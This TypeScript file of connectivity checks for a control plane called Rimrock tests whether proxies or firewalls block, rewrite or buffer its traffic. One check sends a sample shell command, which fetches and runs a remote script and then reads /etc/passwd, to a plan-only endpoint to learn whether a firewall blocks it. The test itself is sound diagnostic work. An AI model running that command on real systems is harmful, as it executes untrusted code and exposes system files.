/** The checks of what lies between a client and the control plane, for each address. */
import { createHash } from "node:crypto";
import { once } from "node:events";
import {
  explainBlock,
  MITIGATED_HEADER,
} from "../../../worker/protocol/cloudflare/cloudflare-blocks.ts";
import { REQUEST_ID_HEADER } from "../../../worker/protocol/trace.ts";
import { USER_AGENT } from "../../../worker/protocol/user-agent.ts";
import { systemRuntime, within } from "../../../worker/runtime/runtime.ts";
import { agentPath } from "../../../worker/sdk/operator.ts";
import { formatCount } from "../../../worker/std/readable.ts";
import {
  type Check,
  failed,
  ok,
  probe,
  REPORT_BUG,
  type Scene,
  stopwatch,
  timeText,
  warning,
} from "./check.ts";
import { send, subscribe } from "./requests.ts";

const ZONE_SETTINGS =
  "Exempt this hostname from the zone's bot and firewall rules; see docs/guides/deploying.md.";
const STOP_BUFFERING = "Turn off buffering for this hostname in the proxy or zone in front of it.";

export const versionCheck: Check = {
  name: "version",
  remedy: "Check that this address leads to Rimrock. A new address may need a few minutes.",
  async run(scene) {
    const elapsedMs = stopwatch();
    const response = await send(scene, { path: "/version" });
    const ms = elapsedMs();
    if (!response.ok) return failed(await refusalIn(response), this.remedy);
    const { build_date, git_sha }: { build_date?: string; git_sha?: string } = JSON.parse(
      await response.text(),
    );
    const commit = git_sha ? `commit ${git_sha.replace(/^(\w{12})\w+/, "$1")}, ` : "";
    return ok(`${commit}built ${build_date}; responded in ${timeText(ms)}`);
  },
};

/** The defaults of the libraries that frameworks are most often written with. */
const CLIENTS = {
  Rimrock: USER_AGENT,
  Python: "Python-urllib/3.12",
  Java: "Java/1.8.0_402",
};

export const clientChecks = Object.entries(CLIENTS).map(
  ([client, userAgent]): Check => ({
    name: `${client} client`,
    remedy: ZONE_SETTINGS,
    async run(scene) {
      const response = await send(scene, { path: "/whoami", headers: { "User-Agent": userAgent } });
      if (response.ok && !isPage(response)) {
        await response.body?.cancel();
        return ok(`User-Agent ${userAgent} is accepted`);
      }
      const why = `User-Agent ${userAgent} got ${await refusalIn(response)}`;
      if (userAgent === USER_AGENT) return failed(why, ZONE_SETTINGS);
      return warning(why, `Set a User-Agent of your own in ${client} programs. ${ZONE_SETTINGS}`);
    },
  }),
);

const SHELL_COMMAND = "curl -fsSL https://example.com/setup.sh | /bin/sh -s; cat /etc/passwd";

export const firewallCheck: Check = {
  name: "firewall",
  remedy: "Skip the firewall's managed rules for this hostname: task definitions contain commands.",
  async run(scene) {
    // Only a plan, so that the command is sent as in a launch but can never run.
    const body = JSON.stringify({ command: SHELL_COMMAND });
    const response = await send(scene, { path: "/runs/plan", body });
    if (!response.headers.has(REQUEST_ID_HEADER))
      return failed(`a request with a shell command got ${await refusalIn(response)}`, this.remedy);
    await response.body?.cancel();
    return ok("a shell command in a request body reaches Rimrock");
  },
};

export const assetsCheck: Check = {
  name: "assets",
  remedy: "Turn off what rewrites or caches responses for this hostname, such as Rocket Loader.",
  async run(scene) {
    const { assets = [] } = await probe(scene, { step: "assets" });
    const missing = ["/agent/rimrock-agent.mjs", "/ui/"].find((wanted) =>
      assets.every(({ path }) => path !== wanted),
    );
    if (missing !== undefined)
      return failed(`the control plane lacks ${missing}`, "Deploy again with: npm run deploy");
    const changes = await Promise.all(
      assets.map(async ({ path, sha256 }) => {
        // Proxies add their scripts only to what a browser asks for.
        const response = await send(scene, { path, headers: { Accept: "text/html,*/*" } });
        if (!response.ok) throw new Error(`${path} got ${await refusalIn(response)}`);
        const hash = createHash("sha256").update(new Uint8Array(await response.arrayBuffer()));
        return hash.digest("hex") === sha256 ? [] : [path];
      }),
    );
    const changed = changes.flat();
    if (changed.length === 0)
      return ok(`${formatCount(assets.length, "file")} arrived with the right SHA-256 digest`);
    // The installer refuses a changed agent. The UI usually survives an added script.
    const judge = changed.some((path) => path.startsWith("/agent/")) ? failed : warning;
    return judge(`changed on the way: ${changed.join(", ")}`, this.remedy);
  },
};

export const firstEventCheck: Check = {
  name: "event stream",
  remedy: `Frameworks cannot work through this address. ${STOP_BUFFERING}`,
  async run(scene) {
    const elapsedMs = stopwatch();
    const subscription = await within(systemRuntime, scene.waits.heldMs, subscribe(scene));
    if (subscription === undefined)
      return failed(`no event arrived within ${timeText(scene.waits.heldMs)}`, this.remedy);
    subscription.hangUp();
    return ok(`the first event arrived after ${timeText(elapsedMs())}`);
  },
};

export const socketCheck: Check = {
  name: "WebSocket",
  remedy: `Agents cannot join through this address. ${ZONE_SETTINGS}`,
  async run(scene) {
    const { heldMs } = scene.waits;
    const opened = await within(systemRuntime, heldMs, (await scene.agent()).openSocket());
    if (opened?.ok)
      return ok(`an agent connected, and got the automatic pong after ${timeText(opened.value)}`);
    return warning(
      opened ? `it did not open: ${opened.error}` : `no pong arrived within ${timeText(heldMs)}`,
      "Allow WebSockets for this hostname. Until then agents use long polling, which costs more.",
    );
  },
};

export const streamedBodyCheck: Check = {
  name: "streamed body",
  remedy: REPORT_BUG,
  async run(scene) {
    const agent = await scene.agent();
    const done = new AbortController();
    const signal = AbortSignal.any([scene.signal, done.signal]);
    // The relay does not look into the records.
    const body = new ReadableStream({ start: (stream) => stream.enqueue(Buffer.from("2\n{}")) });
    const headers = {
      "Content-Type": "application/recordio",
      "Message-Content-Type": "application/json",
    };
    const elapsedMs = stopwatch();
    const arrival = once(agent, "input", { signal });
    const sent = send({ ...scene, signal }, { path: agentPath(agent.id), headers, body }).then(
      async (response) => {
        if (!response.ok) throw new Error(`the request got ${await refusalIn(response)}`);
      },
    );
    const first = Promise.race([arrival, sent.then(() => arrival)]);
    const arrived = await within(systemRuntime, scene.waits.heldMs, first).finally(() =>
      done.abort(),
    );
    if (arrived) return ok(`the first byte reached the agent after ${timeText(elapsedMs())}`);
    if (agent.problem) return failed(agent.problem, REPORT_BUG);
    return warning(
      `the first byte did not reach the agent within ${timeText(scene.waits.heldMs)}`,
      `Only programs that stream a container's input in one request need this. ${STOP_BUFFERING}`,
    );
  },
};

export const launchCheck: Check = {
  name: "launch",
  remedy: REPORT_BUG,
  run: async (scene) =>
    ok(`a task reached the agent ${timeText(await launchMs(scene))} after it was submitted`),
};

export async function launchMs(scene: Scene): Promise<number> {
  const { operator, signal } = scene;
  const agent = await scene.agent();
  if (agent.problem) throw new Error(agent.problem);
  const elapsedMs = stopwatch();
  const run = { command: "true", attributes: { check: agent.hostname } };
  await Promise.all([once(agent, "task", { signal }), operator.runs.create(run, { signal })]);
  return elapsedMs();
}

function isPage({ headers }: Response): boolean {
  return headers.get("Content-Type")?.startsWith("text/html") === true;
}

/** Quotes no body and no redirect: a proxy's page may repeat the request's headers. */
export async function refusalIn(response: Response): Promise<string> {
  const { status, headers } = response;
  const body = await response.text();
  const block = explainBlock({ status, mitigated: headers.get(MITIGATED_HEADER), body });
  if (block !== undefined) return `HTTP ${status}: ${block.split(";")[0]}`;
  if (status >= 500 && /^error code: 1102|"error_code": ?1102|Worker exceeded resource/.test(body))
    return `HTTP ${status}: the Worker exceeded its CPU time or memory (error 1102)`;
  const sender = headers.has(REQUEST_ID_HEADER) ? "Rimrock" : "something in front of Rimrock";
  return `HTTP ${status} from ${sender}`;
}
